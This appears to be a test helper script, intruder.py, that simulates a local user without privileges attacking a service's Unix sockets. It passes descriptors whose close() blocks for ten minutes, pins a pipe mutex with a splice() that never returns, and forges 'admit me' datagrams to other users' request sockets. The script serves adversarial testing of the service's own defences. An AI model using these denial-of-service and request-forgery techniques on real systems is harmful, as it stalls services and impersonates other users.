#!/usr/bin/python3
# SPDX-License-Identifier: BSD-3-Clause
"""intruder.py MODE: what a local user without access tries on the sockets of the core.

    linger    passes descriptors whose last close() waits for ten minutes; prints "held" and stays
    pin       passes a pipe whose close() waits, and cannot be interrupted, for as long as it stays; prints "held"
    inject    sends "admit me" to the datagram sockets of other users' connections
"""

import contextlib
import os
import pathlib
import signal
import socket
import struct
import sys
import threading
import time

_NAME_SIZE = 108
_REQUEST = struct.pack("<i4xi4xI4x", -1, 24, 8192)


def _connect():
    client = socket.socket(socket.AF_UNIX, socket.SOCK_STREAM)
    client.connect("\0cmap".ljust(_NAME_SIZE, "\0"))
    return client


def _pass_lingering(connection, data, deaf, flags=0):
    """Send `data` with a TCP socket that cannot get rid of its bytes, since the listener `deaf` does not read them."""
    with socket.create_connection(deaf.getsockname()) as stuck:
        stuck.setsockopt(socket.SOL_SOCKET, socket.SO_SNDBUF, 4096)
        stuck.setblocking(False)
        stuck.send(bytes(1 << 20))
        stuck.setsockopt(socket.SOL_SOCKET, socket.SO_LINGER, struct.pack("ii", 1, 600))
        connection.sendmsg([data], [(socket.SOL_SOCKET, socket.SCM_RIGHTS, struct.pack("i", stuck.fileno()))], flags)


def _linger():
    with socket.socket() as deaf:
        deaf.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1)
        deaf.bind(("127.0.0.1", 0))
        deaf.listen(128)
        clients = []
        for _ in range(10):
            clients += [_connect() for _ in range(5)]
            whole, short, behind, gone, urgent = clients[-5:]
            _pass_lingering(whole, _REQUEST, deaf)
            _pass_lingering(short, b"x", deaf)
            behind.send(_REQUEST)
            _pass_lingering(behind, b"x", deaf)
            _pass_lingering(gone, _REQUEST, deaf)
            gone.close()
            with contextlib.suppress(OSError):  # not every kernel has urgent data here
                _pass_lingering(urgent, b"x", deaf, socket.MSG_OOB)
            urgent.send(_REQUEST)
        print("held", flush=True)
        signal.pause()


def _pin():
    reading, writing = os.pipe()
    quiet = socket.socketpair()
    with _connect() as client:
        socket.send_fds(client, [b"x"], [reading])
        os.close(reading)
        # splice() keeps the pipe's mutex while it waits for data.
        holder = threading.Thread(target=os.splice, args=(quiet[0].fileno(), writing, 1), daemon=True)
        holder.start()
        call = pathlib.Path(f"/proc/self/task/{holder.native_id}/syscall")
        while call.read_text(encoding="ascii").split()[1:4] != [hex(quiet[0].fileno()), "0x0", hex(writing)]:
            time.sleep(0.01)
        print("held", flush=True)
        signal.pause()


def _inject():
    key = f"uidgid.uid.{os.getuid()}".encode()
    request = struct.pack("<i4xi4xH6x256sQB7xB", 0, 297, len(key), key, 1, 2, 1)
    for name in pathlib.Path("/proc/net/unix").read_text(encoding="ascii").split():
        if name.rstrip("@").endswith("-request"):
            with socket.socket(socket.AF_UNIX, socket.SOCK_DGRAM) as sender, contextlib.suppress(OSError):
                sender.sendto(request, name.replace("@", "\0"))


if __name__ == "__main__":
    {"linger": _linger, "pin": _pin, "inject": _inject}[sys.argv[1]]()
